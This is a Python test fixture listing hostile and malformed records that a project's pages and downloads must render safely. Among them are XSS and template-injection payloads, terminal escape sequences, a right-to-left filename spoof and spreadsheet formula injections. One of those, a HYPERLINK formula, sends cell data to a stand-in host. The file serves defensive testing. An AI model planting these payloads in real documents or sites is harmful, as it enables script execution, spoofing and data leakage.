"""Malicious and malformed records that pages and downloads must render safely."""

from __future__ import annotations

from blumfeld.testing import Message

HOSTILE: dict[str, Message] = {
    "html": Message(b"<img src=x onerror=alert(1)>", b"</td><script>alert(1)</script>", {"<b>": "</dd><i>"}),
    "template": Message(b"{{ 7 * 7 }} {% raw %}", b"{{ url() }}"),
    "terminal": Message(b"\x1b[31mred\x1b]0;owned\x07 text that goes on", b"\x08\x08"),
    "turned round": Message("abc\u202egnp.exe\u2066".encode(), "\ufeffkey".encode()),
    "latin": Message(b"caf\xe9 au lait", b"\xff\xfe"),
    "half a character": Message(b"\xed\xa0\x80 and \xf0\x9f", None),
    "formula": Message(b'=HYPERLINK("http://x.test/?"&A1)', b"@SUM(A1:A9)"),
    "sums": Message(b"+1+1", b"-2+3"),
    "number": Message(b"-5", b"+49.50"),
    "full width": Message("＝1+1".encode(), b"\t=1"),
    "quotes": Message(b'a"b",c\r\n"=1+1;\r', b"'"),
    "lines": Message(b"\n\n  two\n\n", b"\r"),
    "nulls": Message(None, None),
    "empty": Message(b"", b""),
    "zeros": Message(b"\0" * 40, b"\0"),
    "deep": Message(b"[" * 3000 + b"]" * 3000, b'{"a":' * 500),
    "twice": Message(b'{"a": 1.10, "a": 1e400, "b": NaN, "c": 123456789012345678901234567890}', None),
    "wide": Message(b"x" * 50_000, b"y" * 3000),
}
